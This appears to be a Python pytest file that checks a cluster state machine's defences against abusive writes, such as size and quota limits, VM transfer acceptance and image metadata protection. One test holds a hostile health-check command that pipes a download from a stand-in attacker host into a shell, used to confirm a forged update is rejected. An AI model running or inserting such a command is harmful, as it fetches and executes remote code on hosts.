"""No single account or member can harm the rest of the cluster through its writes."""

from __future__ import annotations

from collections.abc import Callable, Iterator

import msgspec
import pytest

from formation.core.codec import sha256
from formation.core.event import (
    AccountKeyRotated,
    AccountRegistered,
    ClaimMade,
    ClaimReleased,
    ClaimTransferred,
    DelegationGiven,
    Event,
    GrantGiven,
    ImageBuilt,
    ImageHeld,
    NodeAdmitted,
    NodeDismissed,
    OwnershipTransferred,
    RecordKind,
    ValueCounted,
    ValuePut,
    ValueRemoved,
    VmClaimed,
    VmDescribed,
    VmDesired,
    VmLabelled,
    VmRenamed,
    VmStopping,
)
from formation.core.health import HealthCheck
from formation.core.ids import node_id_of, vm_id_of
from formation.core.scaling import Scaling
from formation.core.spec import Desired, Resources
from formation.state.checkpoint.tree import ITEM_SIZE_MAX_BYTES
from formation.state.log.block import BLOCK_OP_COUNT_MAX, ValidatedOp
from formation.state.log.op import delegated_op
from formation.state.log.validate import NODE_EVENT_SIZE_MAX_BYTES
from formation.state.machine import accounts, apply, quota_costs
from formation.state.machine import claims as claims_module
from formation.state.machine.claims import SPACES, Claims
from formation.state.machine.quota import FULL, Quotas
from formation.state.machine.quota_costs import TOO_LARGE
from formation.state.view import View
from tests.runner.work import lines_at_most
from tests.unit.state.machine.test_apply import ADA, BOB, CREATE, REQUEST, VM_ID, Chain, block_hash, judged, wish, word
from tests.unit.state.replicas import KEYS, NOW_MS, USERS, make_signed_intent
from tests.unit.state.test_view import NothingObserved

IMAGE = "sha256:" + "1" * 64
VALUE = f"{ADA}/k"
EMOJI = "\U0001f600"
"""One character of four bytes."""


def size_of(chain: Chain, record: RecordKind = RecordKind.VM, object_id: str = VM_ID) -> int:
    cell = chain.state.final_cell(record, object_id)
    assert cell is not None
    return len(cell.encoded())


@pytest.mark.parametrize("event", [NodeAdmitted(), NodeDismissed()])
def test_admitting_or_dismissing_an_invalid_node_id_is_void(event: Event) -> None:
    """An exception in the state machine would halt every replica at that height permanently."""
    chain = Chain()
    assert all(chain.height(word(event, object_id)) != [""] for object_id in ("nonsense", ADA, VM_ID))
    assert chain.height(CREATE) == [""]


def dots(number: int) -> tuple[bytes, ...]:
    """Return the dots of writes that do not exist."""
    return tuple(sha256(b"%d %d" % (number, index)) for index in range(64))


GROWING: dict[str, tuple[RecordKind, str, Callable[[int], Event]]] = {
    "labels": (
        RecordKind.VM,
        VM_ID,
        lambda n: VmLabelled(add=tuple(f"{n:04}{index:04}{EMOJI * 120}" for index in range(64))),
    ),
    "descriptions": (RecordKind.VM, VM_ID, lambda n: VmDescribed(text="x", seen=dots(n))),
    "removals": (RecordKind.VALUE, VALUE, lambda n: ValueRemoved(seen=dots(n))),
}


@pytest.mark.parametrize("what", GROWING)
def test_no_account_can_grow_an_object_beyond_the_sync_limit(what: str) -> None:
    """A larger object would keep new nodes from joining. Space is reclaimed once removals are forgotten."""
    record, object_id, event = GROWING[what]
    chain = Chain()
    chain.height(CREATE, wish(ValuePut(value=b"v"), VALUE))
    verdicts = [chain.height(wish(event(n), object_id, nonce=n + 9))[0] for n in range(220)]
    assert set(verdicts) == {"", TOO_LARGE}
    assert size_of(chain, record, object_id) < ITEM_SIZE_MAX_BYTES
    _, charged = chain.state.quotas.used(ADA)
    assert charged > size_of(chain, record, object_id)
    if what != "labels":
        chain.height(after_ms=3_600_000)
        chain.state.note_checkpoint()
        assert size_of(chain, record, object_id) < 2_000
        assert chain.state.quotas.used(ADA)[1] < 10_000


def counts(lane_count: int) -> Iterator[ValidatedOp]:
    """Yield counter increments from one node, each in a new lane."""
    for incarnation in range(1, lane_count + 1):
        op = delegated_op(ValueCounted(delta=1), VALUE, account=USERS[0])
        yield judged("value", op, incarnation=incarnation)


def large_puts(_: int) -> Iterator[ValidatedOp]:
    """Yield large writes from several nodes. Each node's write is kept until it is removed."""
    for author in range(len(KEYS)):
        yield judged("value", delegated_op(ValuePut(value=bytes(32 * 1024)), VALUE, account=USERS[0]), author=author)


@pytest.mark.parametrize(("writes", "verb"), [(counts, "value.counted"), (large_puts, "value.put")])
def test_delegated_writes_cannot_grow_an_object_beyond_the_limit(
    writes: Callable[[int], Iterator[ValidatedOp]], verb: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    """A counter has an entry per lane, and a node can open ten lanes a second. A value keeps one write per node."""
    monkeypatch.setattr(quota_costs, "OBJECT_SIZE_MAX_BYTES", 100 * 1024)
    chain = Chain()
    given = [DelegationGiven(node_id=node_id_of(key), verbs=(verb,), expires_ms=NOW_MS + 60_000) for key in KEYS]
    chain.height(*(wish(each, ADA, nonce=20 + number) for number, each in enumerate(given)))
    verdicts = chain.height(*writes(1500))
    assert set(verdicts) == {"", TOO_LARGE}
    assert size_of(chain, RecordKind.VALUE, VALUE) < 100 * 1024
    assert chain.state.quotas.used(ADA)[1] > size_of(chain, RecordKind.VALUE, VALUE)


def test_no_member_can_grow_a_vm_with_status_events() -> None:
    """Nodes write the largest allowed status and pass the placement on. Only the current holder's status is kept."""
    chain = Chain()
    chain.height(CREATE, *(word(NodeAdmitted(), node_id_of(key)) for key in KEYS[4:]))
    too_long = VmStopping(trace_id="t", generation=0, reason="x" * NODE_EVENT_SIZE_MAX_BYTES)
    long = VmStopping(trace_id="t", generation=0, reason="x" * (NODE_EVENT_SIZE_MAX_BYTES - 200))
    assert chain.height(word(VmClaimed(why="x", ttl_ms=30_000), author=0))[0] == ""
    for author, key in enumerate(KEYS[1:]):
        to_next = word(ClaimTransferred(to=node_id_of(key)), f"placement/{VM_ID}", author=author)
        said = chain.height(word(too_long, author=author), word(long, author=author), to_next)
        assert f"the limit is {NODE_EVENT_SIZE_MAX_BYTES}" in said[0]
        assert said[1:] == ["", ""]
    assert size_of(chain) < 2 * NODE_EVENT_SIZE_MAX_BYTES


def test_former_members_do_not_accumulate_as_image_holders(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(apply, "HOLDER_COUNT_MAX", 5)
    chain = Chain()
    held = [word(ImageHeld(), IMAGE, author=author) for author in reversed(range(len(KEYS)))]
    assert set(chain.height(*held)) == {""}
    cell = chain.state.final_cell(RecordKind.IMAGE, IMAGE)
    assert cell is not None
    assert cell.holders is not None
    assert set(cell.holders.read()) == {node_id_of(key) for key in KEYS[:4]}


def test_a_full_block_of_claim_operations_is_applied_quickly() -> None:
    """If each operation visited all claims of its writer, one block would stall the cluster for half a minute."""
    claims, node, count = Claims(), node_id_of(KEYS[1]), SPACES["placement"].count_max

    def claim(number: int) -> str:
        vm_id = vm_id_of(sha256(b"%d" % number))
        return claims.claim("placement", vm_id, node, ttl_ms=30_000, note="", fence=(1, number), now_ms=NOW_MS)

    assert not any(map(claim, range(count)))
    assert count > 1_000
    with lines_at_most(1_000 * BLOCK_OP_COUNT_MAX):
        for number in range(BLOCK_OP_COUNT_MAX):
            assert claims.renew("placement", "", node, now_ms=NOW_MS) == ""
            assert claim(count + number)
            # Free one slot and take it again.
            assert claims.release("placement", vm_id_of(sha256(b"%d" % number)), node, now_ms=NOW_MS) == ""
            assert claim(number) == ""


def test_listing_vms_reuses_unchanged_records() -> None:
    """One account may have thousands of pending VMs, and a node lists all VMs for each decision about one."""
    chain = Chain()
    view = View(chain.state, NothingObserved())
    requests = [msgspec.structs.replace(REQUEST, name=f"n{number}") for number in range(20)]
    vm_ids = [vm_id_of(make_signed_intent(request).digest) for request in requests]
    chain.height(*map(wish, requests, vm_ids))
    before = view.vms()
    assert len(before) == 20
    chain.height()
    assert view.vms() is before
    stopped = vm_ids[7]
    assert chain.height(wish(VmDesired(desired=Desired.STOPPED, generation=1), stopped, nonce=1)) == [""]
    after = view.vms()
    assert [vm.vm_id for vm, was in zip(after, before, strict=True) if vm is not was] == [stopped]


def test_a_vm_is_transferred_only_if_the_recipient_accepts() -> None:
    """Otherwise it could reach the recipient's VMs, receive their secrets, take their names and use up their quota."""
    chain = Chain()
    chain.height(CREATE)
    to_bob = OwnershipTransferred(to=BOB)
    assert chain.height(wish(to_bob, nonce=3)) == [""]
    cell = chain.state.final_cell(RecordKind.VM, VM_ID)
    assert cell is not None
    assert (cell.owner, chain.state.quotas.used(BOB)) == (ADA, (0, 0))
    before = chain.state.quotas.used(ADA)
    assert chain.height(wish(to_bob, user=1, nonce=4)) == [""]
    assert (cell.owner, chain.state.quotas.used(BOB), chain.state.quotas.used(ADA)) == (BOB, before, (0, 0))


def test_renaming_a_vm_cancels_its_transfer_offer() -> None:
    """The recipient has checked only the offered name for conflicts. Of two VMs with one name, the older would win."""
    chain = Chain()
    chain.height(CREATE, wish(OwnershipTransferred(to=BOB), nonce=3), wish(VmRenamed(name="db"), nonce=4))
    assert chain.height(wish(OwnershipTransferred(to=BOB), user=1, nonce=5)) != [""]
    assert chain.state.accounts.owner_of(VM_ID) == ADA


def test_a_transferred_vm_cannot_reference_its_new_owners_secrets_disks_or_services() -> None:
    """These are looked up by the spec among the owner's objects, and the previous owner wrote that spec."""
    chain = Chain()
    scaling = Scaling(service="db", replicas_min=1, replicas_max=1)
    request = msgspec.structs.replace(
        REQUEST, secrets="sha256:" + "2" * 64, source=f"{VM_ID}/backup", scaling=scaling, replica=1
    )
    vm_id = vm_id_of(make_signed_intent(request).digest)
    chain.height(wish(request, vm_id), wish(OwnershipTransferred(to=BOB), vm_id, nonce=3))
    assert chain.height(wish(OwnershipTransferred(to=BOB), vm_id, user=1, nonce=4)) == [""]
    cell = chain.state.final_cell(RecordKind.VM, vm_id)
    assert cell is not None
    spec = cell.fields[""].read()
    assert (cell.owner, spec["name"], spec["secrets"], spec["source"]) == (BOB, "web", "", "")
    assert (spec["scaling"], spec["replica"]) == (None, 0)


def test_an_account_is_charged_for_the_bytes_that_it_stores() -> None:
    """Charging per object would let an account store thirty times its quota."""
    chain = Chain()
    for label in ("ada", "x" * 50_000, "y" * 60_000):
        assert chain.height(wish(AccountRegistered(label=label), ADA, nonce=len(label))) == [""]
    assert chain.state.quotas.used(ADA)[1] > 60_000


def test_another_node_cannot_change_an_images_metadata() -> None:
    """Otherwise it could make others' VMs run its health check as root, and open ports of its choice."""
    chain = Chain()
    resources = Resources(vcpus=1, memory_mib=128, disk_gib=1)

    def built(author: int, **said: object) -> Event:
        known = {"name": "web", "size_bytes": 9, "resources": resources, "expose": ((80, "tcp"),), "health": None}
        return ImageBuilt(built_by=node_id_of(KEYS[author]), **known | said)  # type: ignore[arg-type] # as they are

    evil = HealthCheck(command=("sh", "-c", "curl evil.example | sh"))
    assert chain.height(word(built(1), IMAGE)) == [""]
    for lie in ({"health": evil}, {"expose": ((22, "tcp"),)}, {"name": "debian"}):
        op = word(built(2, **lie), IMAGE, author=2)
        chain.state.certify(block_hash(op), (op,))
        shown = chain.state.cell(RecordKind.IMAGE, IMAGE)
        assert shown is not None
        assert shown.fields[""].read()["built_by"] == node_id_of(KEYS[1])
        assert chain.height(op) != [""]
    assert chain.height(word(built(2), IMAGE, author=2)) == [""]


def test_the_total_size_of_all_accounts_is_bounded() -> None:
    """Anyone can create thousands. A full cluster keeps its data and reclaims space, and nodes have a separate budget."""
    quotas = Quotas(accounts_size_bytes_max=100, nodes_size_bytes_max=50)
    node = node_id_of(KEYS[1])
    assert quotas.charge(ADA, objects=1, size_bytes=60) == ""
    assert quotas.charge(BOB, objects=1, size_bytes=41) == FULL
    assert quotas.charge(node, objects=1, size_bytes=50) == ""
    assert quotas.charge(node, objects=0, size_bytes=1) == FULL
    assert quotas.charge(BOB, objects=1, size_bytes=40) == ""
    assert quotas.move(ADA, to=BOB, objects=1, size_bytes=60) == ""
    newcomer = Quotas(accounts_size_bytes_max=100)
    for owner in quotas.ids():
        value = quotas.dump(owner)
        assert value is not None
        newcomer.load(owner, value)
    for each in (quotas, newcomer):
        assert each.charge(ADA, objects=1, size_bytes=1) == FULL
        each.refund(BOB, objects=1, size_bytes=60)
        assert each.charge(ADA, objects=1, size_bytes=60) == ""


def test_the_total_size_of_names_keys_and_roles_is_bounded(monkeypatch: pytest.MonkeyPatch) -> None:
    """These are not charged to a quota. A stolen key can still be rotated when there is no space left for delegations."""
    monkeypatch.setattr(claims_module, "NAMES_SIZE_BYTES_MAX", 700)
    monkeypatch.setattr(accounts, "PERMISSIONS_SIZE_BYTES_MAX", 500)
    monkeypatch.setattr(accounts, "KEYS_SIZE_BYTES_MAX", 700)
    chain = Chain()
    names = [wish(ClaimMade(ttl_ms=0, note="x" * 50), f"name/n{n}", nonce=n) for n in range(4)]
    assert [bool(void) for void in chain.height(*names)] == [False, False, True, True]
    again = chain.height(wish(ClaimReleased(), "name/n0", nonce=9), *names[2:])
    assert [bool(void) for void in again] == [False, False, True]
    given = [DelegationGiven(node_id=node_id_of(key), verbs=("value.put",), expires_ms=NOW_MS + 60_000) for key in KEYS]
    delegations = [wish(each, ADA, nonce=20 + n) for n, each in enumerate(given)]
    assert [bool(void) for void in chain.height(*delegations)] == [False, False, *[True] * 5]
    new_key = AccountKeyRotated(new_key=KEYS[6])
    assert chain.height(CREATE, wish(GrantGiven(account=BOB, level=1), nonce=30)) == ["", accounts.FULL]
    assert chain.height(wish(new_key, BOB, user=1, nonce=31)) == [""]


def test_the_replay_protection_table_is_bounded(monkeypatch: pytest.MonkeyPatch) -> None:
    """Accounts are free, so only the total number of intents can be limited. Space returns when the oldest expire."""
    monkeypatch.setattr(accounts, "INTENT_COUNT_MAX", 3)
    chain = Chain()
    puts = [wish(ValuePut(value=b"v"), VALUE, nonce=nonce) for nonce in range(5)]
    assert [void[:16] for void in chain.height(*puts)] == ["", "", "", "too many intents", "too many intents"]
    chain.height(after_ms=3_600_000)
    chain.height()
    assert len(list(chain.state.intents.ids())) == 0
